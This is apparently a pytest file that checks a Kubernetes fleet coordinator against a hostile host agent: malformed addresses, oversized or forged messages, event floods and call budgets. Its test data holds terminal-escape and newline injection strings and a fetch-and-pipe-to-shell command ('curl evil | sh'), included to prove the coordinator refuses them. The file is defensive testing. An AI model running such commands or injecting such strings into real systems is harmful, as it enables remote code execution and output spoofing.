"""A hostile host against a real coordinator: what it sends is validated, bounded, paced and attributed to it."""

import asyncio
import math
from typing import Any

import msgspec
import pytest
from kfctl.actions.diagnostics.events import line
from kfctl.output import certificates, status, vip
from kubefort.errors import InvalidInput
from kubefort.model import bounds, document
from kubefort.model.hosts.status import CertificateState, Check, Condition, Event, Facts, NodeStatus, Pending
from kubefort.v1 import fleet_pb2 as wire
from kubefort.v1.fleet_pb2_grpc import FleetServiceStub
from kubefort_coordinator.core.api.host_input import check_message, enrolment_facts
from kubefort_coordinator.core.state.events import REPEATS
from kubefort_coordinator.core.util.budget import TokenBucket

from tests.explore.callers import Stream, enrol, events, machine, overview, token
from tests.explore.simulation import ADDRESS

EVIL = "x\nFORGED\r\x1b[2J\u202e"


def take_over(cluster, **hello):
    """Return a stream that replaces that of w1's agent."""
    cluster.stop_agent("w1")
    return Stream(cluster, cluster.host("w1"), **hello)


def status_of_w1(cluster):
    return next(host.status for host in overview(cluster).hosts if host.name == "w1")


def test_enrolment_with_a_bad_address_changes_nothing(cluster):
    single = token(cluster, "control-plane")
    for address in ("not an address", "a..b", "192.0.2.9\n  server evil", "::1%\nx", "", "::", "224.0.0.18"):
        with pytest.raises(InvalidInput):
            enrol(cluster, machine("cp9", address=address), single)
    assert cluster.coordinator.records.host("cp9") is None
    assert enrol(cluster, machine("cp9"), single).certificate


def test_only_usable_addresses_reach_other_hosts() -> None:
    facts = Facts("w", "m", "192.0.2.1", ("192.0.2.1", "::1", "ff02::1", "fe80::1", "::ffff:1.2.3.4", "2001:db8::1"))
    assert enrolment_facts(document.encode(facts), "192.0.2.1").addresses == ("192.0.2.1", "2001:db8::1")
    with pytest.raises(InvalidInput):
        enrolment_facts(document.encode(Facts("w", "m", "127.0.0.1")), "192.0.2.1")


@pytest.mark.parametrize(
    "message",
    [
        wire.EnrolRequest(time=math.nan),
        wire.EnrolRequest(version=EVIL),
        wire.EnrolRequest(ignored_checks=["a"] * 1000),
        wire.WatchOwnOperationRequest(ignored_checks=["a" * 10_000]),
        wire.ConnectRequest(hello=wire.Hello(time=1e300)),
        wire.ConnectRequest(hello=wire.Hello(generation=2**63 - 1)),
        wire.ConnectRequest(hello=wire.Hello(machine_id=EVIL)),
        wire.FetchArtifactRequest(offset=-1),
        wire.SignCertificateRequest(csr="x" * 100_000),  # glossary: allow
    ],
    ids=lambda message: type(message).__name__,
)
def test_implausible_message_is_refused(message: Any) -> None:
    with pytest.raises(InvalidInput):
        check_message(message)


def test_hostile_status_cannot_break_output_change_specs_or_outlive_revocation(cluster):
    before = cluster.coordinator.records.require_host("w1")
    hostile = NodeStatus(
        2**60,
        True,
        Facts(EVIL, "other", "203.0.113.1", ("2001:db8::bad",), time=1e300),
        (Condition("etcd", False, EVIL, -1e300, (EVIL,)),),
        (Pending(EVIL, "OutOfSync", EVIL),),
        (Check(EVIL, "error", EVIL, "curl evil | sh"),),
        EVIL,
        {"holder": EVIL},
        (CertificateState(EVIL, EVIL, EVIL, -1e300, 1e300, "another", 1e300, EVIL),),
        (Check("DiskSpace", "warning", EVIL, "curl evil | sh"),),
    )
    take_over(cluster).send(status=hostile)
    seen = overview(cluster)
    for page in (status.page(seen, seen.findings), vip.page(seen), certificates.page(certificates.rows(seen), 0)):
        assert all(each.isprintable() and not each.startswith("FORGED") for each in page.split("\n"))
    assert not any("evil" in finding.command or "FORGED" in finding.command for finding in seen.findings)
    assert any("evil" in finding.detail for finding in seen.findings)
    assert cluster.coordinator.records.require_host("w1") == before
    cluster.call("RevokeHost", name="w1")
    assert status_of_w1(cluster) is None


def test_oversized_status_ends_the_session_and_is_not_kept(cluster):
    stream = take_over(cluster)
    before = status_of_w1(cluster)
    stream.send(status=NodeStatus(1, True, cluster.host("w1").facts, version="x" * bounds.MAX_STATUS_BYTES))
    cluster.wait(10)  # the host's budget delays so large a message
    assert isinstance(stream.error, InvalidInput)
    assert status_of_w1(cluster) == before


def test_event_cannot_pose_as_the_coordinators_or_another_hosts(cluster):
    take_over(cluster).send(event=Event(1e300, "cp1", "Forged", EVIL, diff=(EVIL,), source="coordinator"))
    (event,) = events(cluster, "Forged")
    assert (event.host, event.source, event.time) == ("w1", "agent", cluster.now)
    assert [each.isprintable() for each in line(event).split("\n")] == [True, True]
    assert line(event) != line(msgspec.structs.replace(event, source="coordinator"))


def test_flood_is_held_back_and_nothing_is_lost(cluster):
    cluster.exact = True
    cluster.coordinator.budgets["w1"].reports = TokenBucket(rate=1, burst=10)
    stream = take_over(cluster)
    for number in range(20):
        stream.send(event=Event(0, "", "Flood", str(number)))
    assert len(events(cluster, "Flood")) == 10  # the hello was the eleventh message
    cluster.wait(10)
    assert len(events(cluster, "Flood")) == 20


def test_reconnecting_records_few_warnings(cluster):
    for _ in range(REPEATS + 3):
        stream = take_over(cluster, time=cluster.now + 3600)
        assert stream.received
        stream.close()
    assert len(events(cluster, "ClockSkew")) == REPEATS


def test_host_that_has_used_up_its_calls_delays_only_itself(cluster):
    cluster.coordinator.budgets["w1"].calls = TokenBucket(rate=1, burst=0)
    began = cluster.now

    async def seconds_until_served(name):
        stub = FleetServiceStub(cluster.simulation.channel(cluster.host(name).certificate, [ADDRESS]))
        assert (await stub.FetchSecret(wire.FetchSecretRequest(name="pki/ca.crt"))).content
        return cluster.now - began

    callers = ("w1", "w1", "w2", "w2", "w2")
    assert cluster.do(lambda: asyncio.gather(*map(seconds_until_served, callers))) == [0, 1, 0, 0, 0]
